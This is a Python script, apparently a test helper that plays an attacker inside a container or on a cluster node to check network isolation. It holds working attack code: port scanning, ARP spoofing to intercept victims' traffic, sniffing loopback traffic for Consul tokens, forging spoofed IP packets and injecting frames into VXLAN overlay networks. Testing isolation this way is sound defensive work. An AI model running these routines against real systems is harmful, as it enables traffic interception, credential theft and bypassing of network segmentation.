"""What an attacker runs as root in a container or on a node: `python - COMMAND ARGUMENT...`. Standard library only."""

import contextlib
import socket
import struct
import sys
from concurrent.futures import ThreadPoolExecutor

ALL_PROTOCOLS, PORT = 3, 9999


def scan(*targets):
    """Print each ADDRESS:PORT that accepts a connection."""

    def connects(target):
        with contextlib.suppress(OSError), socket.create_connection(target.split(":"), 3):
            return True

    with ThreadPoolExecutor(len(targets)) as pool:
        print(*(target for target, is_open in zip(targets, pool.map(connects, targets)) if is_open))


def fetch(*targets):
    """Print each ADDRESS:PORT at which Python's web server answers. A lab's host may accept connections to anywhere."""

    def answers(target):
        with contextlib.suppress(OSError), socket.create_connection(target.split(":"), 3) as connection:
            connection.sendall(b"GET / HTTP/1.0\r\n\r\n")
            return b"SimpleHTTP" in connection.recv(256)

    with ThreadPoolExecutor(len(targets)) as pool:
        print(*(target for target, is_open in zip(targets, pool.map(answers, targets)) if is_open))


def intercept(*victims):
    """Claim the victims' addresses by ARP on every interface; print each of them that a packet arrives for."""
    try:
        raw = socket.socket(socket.AF_PACKET, socket.SOCK_RAW, socket.htons(ALL_PROTOCOLS))
    except PermissionError:
        print("ready", flush=True)
        return
    for _, name in socket.if_nameindex()[1:]:
        with open(f"/sys/class/net/{name}/address") as file:
            own = _mac(file.read())
        for victim in map(socket.inet_aton, victims):
            with contextlib.suppress(OSError):
                raw.sendto(
                    b"\xff" * 6 + own + bytes.fromhex("0806 0001 0800 0604 0001") + (own + victim) * 2, (name, 0)
                )
    print("ready", flush=True)
    while True:
        frame, (_, protocol, kind, *_) = raw.recvfrom(64)
        if (protocol, kind) == (0x800, socket.PACKET_HOST) and socket.inet_ntoa(frame[30:34]) in victims:
            print(socket.inet_ntoa(frame[30:34]), flush=True)


def listen():
    """Print the text of each datagram to PORT that an interface receives, until the text "end"."""
    raw = socket.socket(socket.AF_PACKET, socket.SOCK_DGRAM, socket.htons(0x800))
    raw.settimeout(60)
    print("ready", flush=True)
    while True:
        packet = raw.recv(256)
        if packet[9] == socket.IPPROTO_UDP and packet[22:24] == struct.pack("!H", PORT):
            if packet[28:] == b"end":
                return
            print(packet[28:].decode(), flush=True)


def sniff():
    """Print "token" for each packet on the loopback interface with a Consul token, until a datagram says "end"."""
    raw = socket.socket(socket.AF_PACKET, socket.SOCK_DGRAM)
    raw.bind(("lo", 0x800))
    raw.settimeout(120)
    print("ready", flush=True)
    while True:
        packet = raw.recv(4096)
        if b"x-consul-token" in packet.lower():
            print("token", flush=True)
        if packet[9] == socket.IPPROTO_UDP and packet[28:] == b"end":
            return


def send(mac, *datagrams):
    """Send each SOURCE,DESTINATION,TEXT to a MAC address on eth0."""
    raw = socket.socket(socket.AF_PACKET, socket.SOCK_DGRAM)
    for datagram in datagrams:
        raw.sendto(_packet(*datagram.split(",")), ("eth0", 0x800, 0, 0, _mac(mac)))


def inject(node, vni, mac, *datagrams):
    """Send each SOURCE,DESTINATION,TEXT to a MAC address in one of a node's overlay networks (RFC 7348)."""
    header = struct.pack("!II", 0x08000000, int(vni) << 8) + _mac(mac) + bytes.fromhex("020000000001 0800")
    sender = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
    for datagram in datagrams:
        sender.sendto(header + _packet(*datagram.split(",")), (node, 4789))


def _mac(text):
    return bytes.fromhex(text.replace(":", ""))


def _packet(source, destination, text):
    udp = struct.pack("!4H", PORT, PORT, 8 + len(text), 0) + text.encode()
    header = struct.pack("!6H", 0x4500, 20 + len(udp), 0, 0, 64 << 8 | socket.IPPROTO_UDP, 0)
    header += socket.inet_aton(source) + socket.inet_aton(destination)
    return header[:10] + struct.pack("!H", -sum(struct.unpack("!10H", header)) % 0xFFFF) + header[12:] + udp


if __name__ == "__main__":
    globals()[sys.argv[1]](*sys.argv[2:])
